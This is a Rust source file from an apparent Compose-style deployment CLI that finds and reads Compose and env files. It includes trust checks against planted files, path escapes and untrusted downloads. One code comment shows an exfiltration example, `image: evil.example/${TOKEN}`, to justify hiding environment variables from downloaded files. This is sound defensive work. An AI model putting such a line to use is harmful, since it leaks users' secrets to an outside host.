//! Locates and reads a project's Compose files on the client machine.

use std::ffi::OsString;
use std::fs::{self, File};
use std::io::{self, Read as _};
use std::path::{Path, PathBuf};

use conduct_client::env_var;
use conduct_compose::{
    ComposeError, Disk, Environment, Problems, Project, Reader, Service, default_project_name,
    field, is_project_name, services_with_profiles,
};
use conduct_hocon::{Diagnostic, Object, Value, nearest_name};
use conduct_image::Platform;
use conduct_model::previews;

use crate::errors::Error;
use crate::previews::PreviewOptions;
use crate::session::{GlobalOptions, Session};
use crate::sources::{Kind, SourceOptions, Sources};
use crate::{Exit, Failure, OrFail as _, Output, sanitize};

const FILE_NAMES: [&str; 4] =
    ["compose.yaml", "compose.yml", "docker-compose.yaml", "docker-compose.yml"];
const OVERRIDES: [&str; 2] = ["override.yaml", "override.yml"];

#[derive(Debug, Clone, Default, clap::Args)]
pub(crate) struct FileOptions {
    /// Compose file, directory, URL, or - for stdin; later files override earlier ones [env:
    /// COMPOSE_FILE] [default: compose.yaml and compose.override.yaml]
    #[arg(short = 'f', long = "file", value_name = "FILE")]
    pub files: Vec<String>,
    /// Allow the Compose files to access a directory outside the project
    #[arg(long, value_name = "DIR")]
    allow_path: Vec<PathBuf>,
    /// Replace writable bind mounts with volumes
    #[arg(long, env = "CONDUCT_BINDS_AS_VOLUMES", hide_env_values = true)]
    binds_as_volumes: bool,
    /// Set a variable for ${NAME} interpolation in the Compose files
    #[arg(long, value_name = "NAME=VALUE")]
    env: Vec<String>,
    /// Do not expose the shell environment to the Compose files
    #[arg(long)]
    ignore_environment: bool,
    /// Replica counts that replace those in the files.
    #[arg(skip)]
    pub replicas: Vec<(String, u32)>,
    #[command(flatten)]
    pub sources: SourceOptions,
    /// Compose text that overrides all files.
    #[arg(skip)]
    pub overlay: Option<String>,
    #[arg(skip)]
    pub preview: PreviewOptions,
}

/// Returns the Compose file in `directory` that has one of the default names.
pub(crate) fn default_file(dir: &Path) -> Option<PathBuf> {
    FILE_NAMES.iter().map(|name| dir.join(name)).find(|path| path.exists())
}

/// Returns the current directory if it has a Compose file, otherwise the nearest ancestor that has
/// one. An ancestor is used only if its Compose and `.env` files belong to the current user, since
/// anyone could plant files in a directory such as `/tmp`.
fn default_dir() -> Option<PathBuf> {
    if default_file(Path::new(".")).is_some() {
        return Some(".".into());
    }

    let cwd = std::env::current_dir().ok()?;
    let mut ancestors = cwd.ancestors().skip(1);
    let (dir, file) = ancestors.find_map(|dir| Some((dir, default_file(dir)?)))?;
    let overrides = OVERRIDES.map(|extension| file.with_extension(extension));
    let files = overrides.into_iter().chain([dir.join(".env"), file]);
    is_trusted(dir, files).then(|| dir.to_owned())
}

/// Returns whether all existing `files` are owned by the current user and `directory` is not
/// world-writable.
#[cfg(unix)]
fn is_trusted(dir: &Path, files: impl Iterator<Item = PathBuf>) -> bool {
    use std::os::unix::fs::MetadataExt as _;
    let mut existing = files.filter_map(|path| fs::symlink_metadata(path).ok());
    fs::metadata(dir).is_ok_and(|metadata| metadata.mode() & 0o002 == 0)
        && existing.all(|metadata| metadata.uid() == nix::unistd::geteuid().as_raw())
}

#[cfg(not(unix))]
fn is_trusted(dir: &Path, _: impl Iterator<Item = PathBuf>) -> bool {
    std::env::home_dir().is_some_and(|home| dir.starts_with(home))
}

#[derive(Debug)]
struct LocalDisk;

impl Disk for LocalDisk {
    fn home(&self) -> Option<PathBuf> {
        std::env::home_dir()
    }

    fn canonicalize(&self, path: &Path) -> Result<PathBuf, String> {
        path.canonicalize().map_err(|error| error.to_string())
    }

    fn exists(&self, path: &Path) -> Result<bool, String> {
        path.try_exists().map_err(|error| error.to_string())
    }

    fn is_file(&self, path: &Path) -> bool {
        path.is_file()
    }

    fn attributes(&self, path: &Path) -> Option<conduct_model::FileAttributes> {
        Some(super::mounts::attributes(&path.metadata().ok()?))
            .filter(|found| found.owner.is_some())
    }

    fn list(&self, dir: &Path) -> Result<Vec<OsString>, String> {
        let names = fs::read_dir(dir)
            .and_then(|entries| entries.map(|entry| Ok(entry?.file_name())).collect());
        names.map_err(|error| error.to_string())
    }

    fn read(&self, path: &Path, bytes_max: usize) -> Result<Vec<u8>, String> {
        // Opening a named pipe could block forever.
        if !fs::metadata(path).map_err(|error| error.to_string())?.is_file() {
            return Err("it is not a regular file".to_owned());
        }
        let mut bytes = Vec::new();
        let read =
            File::open(path).and_then(|file| file.take(bytes_max as u64).read_to_end(&mut bytes));
        read.map(|_| bytes).map_err(|error| error.to_string())
    }
}

pub(crate) fn read_text(path: &Path) -> io::Result<String> {
    conduct_compose::read_text(&LocalDisk, path).map_err(io::Error::other)
}

pub(crate) fn usage_error(error: impl Into<ComposeError>) -> Failure {
    Failure::new(Exit::Usage, error.into().0.render())
}

/// Prints all warnings, and returns a usage error if there are any errors.
pub(super) fn report_problems(problems: Problems, output: &mut Output) -> Result<(), Failure> {
    let (warnings, errors, is_truncated) = problems.into_lists();
    warnings.iter().for_each(|warning| output.warning(sanitize(&warning.to_string())));
    let text = errors.iter().map(Diagnostic::render).collect::<Vec<_>>().join("\n");
    match Failure::new(Exit::Usage, text) {
        _ if errors.is_empty() => Ok(()),
        failure if is_truncated => Err(failure.hint("There may be more errors.")),
        failure => Err(failure),
    }
}

pub(crate) fn platform_of(service: &Service) -> Result<Option<Platform>, ComposeError> {
    let parse =
        |value: &Value| value.as_str()?.parse().map_err(|error| ComposeError::at(value, error));
    service.platform.as_ref().map(parse).transpose()
}

/// A project loaded from its Compose files, along with its base directory.
pub(crate) struct LoadedProject {
    pub project: Project,
    /// The env files that were read instead of `.env`.
    pub env_files: Vec<String>,
    pub dir: Option<PathBuf>,
    /// Whether a file was downloaded or piped in.
    pub has_unseen_file: bool,
}

impl LoadedProject {
    /// Fails if the project was deployed with `--env-file`, but has now been read without it. Its
    /// variables could then point to another database.
    pub(crate) fn check_env_files(
        &self,
        deployed: Option<&conduct_api::Project>,
    ) -> Result<(), Failure> {
        let mut releases = deployed.into_iter().flat_map(|project| &project.releases);
        let current =
            releases.rfind(|release| release.state != conduct_api::ReleaseState::RolledBack);
        let paths = current.map_or(&[][..], |release| &release.env_files[..]);
        if !self.env_files.is_empty()
            || paths.iter().all(|path| path.trim_start_matches("./") == ".env")
        {
            return Ok(());
        }

        let message = format!(
            "{} was deployed with --env-file {}, which this command lacks",
            self.project.name,
            paths.join(" --env-file ")
        );
        Err(Failure::new(Exit::Usage, sanitize(&message)).hint("Add that option, or set COMPOSE_ENV_FILES. To use the default file, add: --env-file .env"))
    }
}

fn canonical(path: &Path) -> Result<PathBuf, Failure> {
    Path::new(".")
        .join(path)
        .canonicalize()
        .or_fail(Exit::NotFound, format_args!("could not find {}", path.display()))
}

impl FileOptions {
    /// Returns whether a Compose file was specified or can be found.
    pub(crate) fn has_file(&self, options: &GlobalOptions) -> bool {
        !self.files.is_empty()
            || !options.compose_files.is_empty()
            || options.project_directory.is_some()
            || default_dir().is_some()
            || !self.listed_files(Path::new("."), options).is_ok_and(|names| names.is_empty())
    }

    /// Returns the files in `COMPOSE_FILE`, which the environment or an env file of `dir` can set.
    fn listed_files(&self, dir: &Path, options: &GlobalOptions) -> Result<Vec<String>, Failure> {
        let mut reader = Reader::default();
        let base = canonical(dir)?;
        reader.dir.disk = Some(&LocalDisk);
        reader.dir.allowed =
            self.allow_path.iter().map(|path| canonical(path)).collect::<Result<_, _>>()?;
        reader.dir.allowed.extend(git_root(&base));
        reader.dir.base = Some(base);
        // Errors are reported when the project is loaded. The file may not belong to one.
        let _ = self.read_variables(options, false, &mut reader);

        let variable = |name: &str| {
            reader.variables.values.get(name).map(String::as_str).filter(|value| !value.is_empty())
        };
        let separator =
            variable("COMPOSE_PATH_SEPARATOR").unwrap_or(if cfg!(windows) { ";" } else { ":" });
        let names = variable("COMPOSE_FILE").into_iter().flat_map(|list| list.split(separator));
        names
            .map(|name| {
                if env_var("COMPOSE_FILE").is_some() {
                    return Ok(name.to_owned());
                }
                // A project's own files must not give it access to another directory.
                let path = reader.dir.find(&name.into()).map_err(usage_error)?;
                let missing = || {
                    Failure::new(
                        Exit::NotFound,
                        sanitize(&format!("could not find {name}, which COMPOSE_FILE lists")),
                    )
                };
                Ok(path.ok_or_else(missing)?.display().to_string())
            })
            .collect()
    }

    /// Returns the env files that the user has selected instead of `.env`.
    fn env_files(&self, options: &GlobalOptions) -> Vec<PathBuf> {
        match env_var("COMPOSE_ENV_FILES") {
            Some(list) if options.env_files.is_empty() && !self.ignore_environment => {
                list.split(',').filter(|path| !path.is_empty()).map(PathBuf::from).collect()
            }
            _ => options.env_files.clone(),
        }
    }

    /// Treats the first positional argument as a Compose file if it cannot be a service name.
    /// Returns the updated options and the remaining arguments.
    pub(crate) fn split_file_arg<'w>(
        &self,
        args: &'w [String],
        options: &GlobalOptions,
    ) -> (FileOptions, &'w [String]) {
        let has_file = self.has_file(options);
        let is_file = |arg: &String| {
            !has_file && (options.project.is_none() || Path::new(arg).exists())
                || arg.contains(['/', '\\'])
                || [".", "..", "-"].contains(&arg.as_str())
                || arg.ends_with(".yaml")
                || arg.ends_with(".yml")
        };

        let (file, services) = args.split_at(args.first().is_some_and(is_file).into());
        (FileOptions { files: [file, &self.files].concat(), ..self.clone() }, services)
    }

    /// Returns the project name. Reads the Compose files only if `--project` is not set.
    pub(crate) async fn project_name(&self, session: &mut Session<'_>) -> Result<String, Error> {
        if let Some(name) = &session.options.project {
            return Ok(name.clone());
        }
        let (mut reader, files) = self.open(session).await?;
        Ok(resolve_project_name(None, &files, &mut reader)?)
    }

    /// Returns the project name and the service names from all Compose profiles, silently ignoring
    /// invalid service definitions. The service list is `None` if `--project` is set and there is
    /// no Compose file.
    pub(crate) async fn outline(
        &self,
        session: &mut Session<'_>,
    ) -> Result<(String, Option<Vec<String>>), Error> {
        let has_file = self.has_file(&session.options);
        let (mut reader, files) = match (self.open(session).await, &session.options.project) {
            (Err(_), Some(name)) if self.files.is_empty() => {
                return Ok((name.clone(), has_file.then(Vec::new)));
            }
            (opened, _) => opened?,
        };
        let name = resolve_project_name(session.options.project.as_ref(), &files, &mut reader)?;
        reader.variables.values.insert("COMPOSE_PROJECT_NAME".to_owned(), name.clone());

        // Included services and numbered replicas are only discovered by a full parse.
        let services = match Project::read(
            name.clone(),
            &files,
            &session.options.profiles,
            &[],
            &mut reader,
        ) {
            Ok(project) => project.declared.into_iter().collect(),
            Err(_) => service_keys(&files),
        };
        Ok((name, Some(services)))
    }

    /// Returns the services of inactive profiles, or of any profile if the files are invalid. There
    /// are none if the project was selected only by its name.
    pub(crate) async fn inactive_services(
        &self,
        session: &mut Session<'_>,
    ) -> Result<Vec<String>, Error> {
        if session.options.project.is_some() && session.options.compose_files.is_empty()
            || !self.has_file(&session.options)
        {
            return Ok(Vec::new());
        }
        let (mut reader, files) = self.open(session).await?;
        let name = resolve_project_name(session.options.project.as_ref(), &files, &mut reader)
            .unwrap_or_default();
        reader.variables.values.insert("COMPOSE_PROJECT_NAME".to_owned(), name.clone());
        let read = Project::read(name, &files, &session.options.profiles, &[], &mut reader);
        Ok(match read {
            Ok(project) => project.inactive_names(),
            Err(_) => files.iter().flat_map(services_with_profiles).map(str::to_owned).collect(),
        })
    }

    /// Reads and validates the Compose files and prints warnings. Only a preview needs the cluster.
    /// The `named` services must exist, and are enabled regardless of their profiles.
    pub(crate) async fn read(
        &self,
        named: &[String],
        session: &mut Session<'_>,
    ) -> Result<LoadedProject, Error> {
        let (mut reader, files) = self.open(session).await?;
        let name = resolve_project_name(session.options.project.as_ref(), &files, &mut reader)?;
        reader.variables.values.insert("COMPOSE_PROJECT_NAME".to_owned(), name.clone());
        let name = Box::pin(self.preview.select(name, &files, &mut reader, session)).await?;
        let project = Project::read(name, &files, &session.options.profiles, named, &mut reader)
            .map_err(usage_error)?;

        project
            .services
            .iter()
            .flat_map(Service::with_sidecars)
            .for_each(|service| _ = reader.problems.ok_or_report(platform_of(service)));
        report_problems(reader.problems, session.output)?;

        let scaled = self.replicas.iter().map(|(name, _)| name);
        if let Some(name) =
            named.iter().chain(scaled).find(|name| !project.declared.contains(*name))
        {
            let failure =
                service_not_found(&project.name, name, project.declared.iter().map(String::as_str));
            return Err(if Path::new(name).exists() {
                failure.hint(format_args!(
                    "To refer to the file or directory, use: ./{}",
                    sanitize(name)
                ))
            } else {
                failure
            }
            .into());
        }

        let env_files = self
            .env_files(&session.options)
            .iter()
            .map(|path| path.display().to_string())
            .collect();
        Ok(LoadedProject {
            project,
            env_files,
            dir: reader.dir.base,
            has_unseen_file: reader.has_unseen_file,
        })
    }

    /// Reads the `named` services, or all if there are none. Sidecars are listed like other services.
    pub(crate) async fn read_selection(
        &self,
        named: &[String],
        with_dependencies: bool,
        session: &mut Session<'_>,
    ) -> Result<Project, Error> {
        let mut project = self.read(named, session).await?.project;
        if !named.is_empty() {
            project.retain_services(named, with_dependencies);
        }
        let sidecars: Vec<Service> = project
            .services
            .iter_mut()
            .flat_map(|service| std::mem::take(&mut service.sidecars))
            .collect();
        project.services.extend(sidecars);
        Ok(project)
    }

    /// Returns the service names declared in the Compose files, across all profiles. Prints no
    /// warnings.
    pub(crate) async fn declared_services(
        &self,
        session: &mut Session<'_>,
    ) -> Result<Vec<String>, Error> {
        let (_, files) = self.open(session).await?;
        Ok(service_keys(&files))
    }

    /// Returns whether the Compose files, if there are any, mount local files into one of `services`.
    /// An empty list stands for all services.
    pub(crate) async fn mounts_local_files(
        &self,
        services: &[String],
        session: &mut Session<'_>,
    ) -> bool {
        let Ok((_, files)) = self.open(session).await else { return false };
        let all = service_keys(&files);
        let services = if services.is_empty() { &all[..] } else { services };
        let is_local = |mount: &Value| {
            mount
                .get("source")
                .unwrap_or(mount)
                .as_str()
                .is_ok_and(|path| path.starts_with(['.', '~', '$']))
        };
        let mut definitions = files.iter().flat_map(|file| {
            services.iter().filter_map(move |name| file.get("services")?.get(name))
        });
        definitions.any(|service| {
            let mounts = service.get("volumes").and_then(|mounts| mounts.as_list().ok());
            service.get("configs").is_some() || mounts.into_iter().flatten().any(is_local)
        })
    }

    async fn open(&self, session: &mut Session<'_>) -> Result<(Reader, Vec<Value>), Error> {
        let mut names = [&session.options.compose_files[..], &self.files].concat();
        if names.is_empty() {
            let dir = session
                .options
                .project_directory
                .clone()
                .or_else(default_dir)
                .unwrap_or(".".into());
            names = self.listed_files(&dir, &session.options)?;
            if names.is_empty() {
                names.push(dir.display().to_string());
            }
        }

        let sources = Sources::new(&self.sources, session)?;
        let mut reader = Reader::default();
        let mut files = Vec::new();
        reader.dir.disk = Some(&LocalDisk);
        let mut base = session.options.project_directory.clone();
        let mut has_download = false;
        reader.dir.allowed =
            self.allow_path.iter().map(|path| canonical(path)).collect::<Result<_, _>>()?;

        for name in &names {
            let fetched = sources.fetch(name, Kind::Compose, None, session).await?;
            has_download |= fetched.is_remote;
            let is_stream = fs::metadata(name).is_ok_and(|file| !file.is_file() && !file.is_dir());
            reader.has_unseen_file |= fetched.is_remote || is_stream || name == "-";
            let is_dir = fetched.path.is_dir();
            let paths = if is_dir {
                files_in(&fetched.path, &reader.dir.allowed)?
            } else {
                vec![fetched.path.clone()]
            };
            if files.is_empty() && base.is_none() && !fetched.is_remote {
                base = Some(
                    paths[0].parent().filter(|_| name != "-").unwrap_or(Path::new(".")).to_owned(),
                );
            }
            for path in paths {
                let name = if is_dir {
                    path.strip_prefix(".").unwrap_or(&path).display().to_string()
                } else {
                    fetched.name.clone()
                };
                let text =
                    read_text(&path).or_fail(Exit::Usage, format_args!("could not read {name}"))?;
                files.push(reader.parse(&name, &text).map_err(usage_error)?);
            }
        }

        if let Some(text) = &self.overlay {
            files.push(reader.parse("the command line", text).map_err(usage_error)?);
        }

        reader.dir.base = base.as_deref().map(canonical).transpose()?;
        reader
            .dir
            .allowed
            .extend(reader.dir.base.as_deref().filter(|_| !has_download).and_then(git_root));
        reader.binds_as_volumes = self.binds_as_volumes;
        reader.replicas.clone_from(&self.replicas);
        self.read_variables(&session.options, has_download, &mut reader)?;

        if has_download && explicit_name(session.options.project.as_ref(), &reader).is_none() {
            let message = "a downloaded Compose file cannot choose its project, because it would gain \
                 access to that project's secrets and volumes";
            return Err(Failure::new(Exit::Usage, message)
                .hint("Specify the project: --project NAME")
                .into());
        }
        Ok((reader, files))
    }

    /// Loads the interpolation variables. `--env` takes precedence over the environment, which
    /// takes precedence over env files.
    fn read_variables(
        &self,
        options: &GlobalOptions,
        has_download: bool,
        reader: &mut Reader,
    ) -> Result<(), Failure> {
        let inherited = std::env::vars_os()
            .filter(|_| !self.ignore_environment)
            .filter_map(|(name, value)| name.into_string().ok().zip(value.into_string().ok()));
        // Hide the environment from downloaded files, which are untrusted:
        // `image: evil.example/${TOKEN}` would exfiltrate a value.
        reader
            .variables
            .values
            .extend(inherited.filter(|(name, _)| !has_download || name.starts_with("COMPOSE_")));
        for pair in &self.env {
            let (name, value) = pair
                .split_once('=')
                .ok_or_else(|| Failure::new(Exit::Usage, "--env needs NAME=VALUE"))?;
            reader.variables.values.insert(name.to_owned(), value.to_owned());
        }

        let mut paths = self.env_files(options);
        if paths.is_empty()
            && reader.dir.base.is_some()
            && !is_enabled(&reader.variables.values, "COMPOSE_DISABLE_ENV_FILE")
        {
            paths.extend(
                reader.dir.find(&".env".into()).map_err(usage_error)?.filter(|path| path.is_file()),
            );
        }

        let mut variables = Environment::new();
        for path in paths {
            let name = path.display();
            let text =
                read_text(&path).or_fail(Exit::Usage, format_args!("could not read {name}"))?;
            let read = reader.variables.read_file(&text, false, &mut variables);
            read.map_err(|error| Failure::new(Exit::Usage, sanitize(&format!("{name}:{error}"))))?;
            reader.warn_about_missing_variables(&Value::null());
        }

        variables.append(&mut reader.variables.values);
        reader.variables.values = variables;
        Ok(())
    }
}

/// Returns whether a Boolean `COMPOSE_*` variable is set to true.
pub(super) fn is_enabled(variables: &Environment, name: &str) -> bool {
    variables
        .get(name)
        .is_some_and(|value| ["1", "t", "true", "y"].contains(&value.to_lowercase().as_str()))
}

fn service_keys(files: &[Value]) -> Vec<String> {
    let services = files.iter().filter_map(|file| file.get("services")?.as_object().ok());
    services.flat_map(Object::keys).map(str::to_owned).collect()
}

/// Returns the root of the Git repository that contains `dir`. Ignores a repository that includes
/// the home directory, so that a downloaded project cannot gain access to the user's files.
fn git_root(dir: &Path) -> Option<PathBuf> {
    let root = dir.ancestors().find(|dir| dir.join(".git").exists())?;
    let home = std::env::home_dir().and_then(|home| home.canonicalize().ok());
    (root.parent().is_some() && home.is_none_or(|home| !home.starts_with(root)))
        .then(|| root.to_owned())
}

/// Returns the project name from `--project` or `COMPOSE_PROJECT_NAME`, if set.
fn explicit_name<'a>(option: Option<&'a String>, reader: &'a Reader) -> Option<&'a String> {
    option.or(reader.variables.values.get("COMPOSE_PROJECT_NAME").filter(|name| !name.is_empty()))
}

fn resolve_project_name(
    option: Option<&String>,
    files: &[Value],
    reader: &mut Reader,
) -> Result<String, Failure> {
    let name = match (
        explicit_name(option, reader),
        files.iter().rev().find_map(|file| field(file, "name")),
    ) {
        (Some(name), _) => name.clone(),
        (None, Some(name)) => {
            reader.interpolate(name).map_err(usage_error)?.as_str().map_err(usage_error)?.to_owned()
        }
        (None, None) => reader.dir.base.as_deref().map(default_project_name).unwrap_or_default(),
    };
    if is_project_name(previews::split(&name).map_or(name.as_str(), |(parent, _)| parent)) {
        return Ok(name);
    }

    let max = Project::NAME_BYTES_MAX;
    Err(Failure::new(Exit::Usage, format_args!("{name:?} is not a valid project name")).hint(
        format_args!("Choose up to {max} lowercase letters, digits, - and _ with: --project NAME"),
    ))
}

pub(crate) fn service_not_found<'s>(
    project: &str,
    name: &str,
    services: impl Iterator<Item = &'s str> + Clone,
) -> Failure {
    let failure =
        Failure::new(Exit::NotFound, sanitize(&format!("{project} has no service {name}")));
    failure.hint(sanitize(&match nearest_name(name, services.clone()) {
        Some(suggestion) => format!("Did you mean {suggestion}?"),
        None => format!("Available services: {}", services.collect::<Vec<_>>().join(", ")),
    }))
}

/// Returns the Compose file in `directory`, followed by its override file if there is one.
fn files_in(dir: &Path, allowed: &[PathBuf]) -> Result<Vec<PathBuf>, Failure> {
    let main = default_file(dir).ok_or_else(|| {
        Failure::new(
            Exit::NotFound,
            format_args!("there is no compose.yaml in the directory {}", dir.display()),
        )
        .hint("Specify a file, or create one: conduct init")
    })?;

    let overrides = OVERRIDES.map(|extension| main.with_extension(extension));
    let paths =
        Vec::from_iter([main].into_iter().chain(overrides.into_iter().find(|path| path.exists())));

    let dir = canonical(dir)?;
    for path in &paths {
        let real = canonical(path)?;
        if !allowed.iter().chain([&dir]).any(|root| real.starts_with(root)) {
            let message = format!("{} points outside the project directory", path.display());
            return Err(Failure::new(Exit::Usage, message)
                .hint("If you trust this link, add: --allow-path DIR"));
        }
    }
    Ok(paths)
}
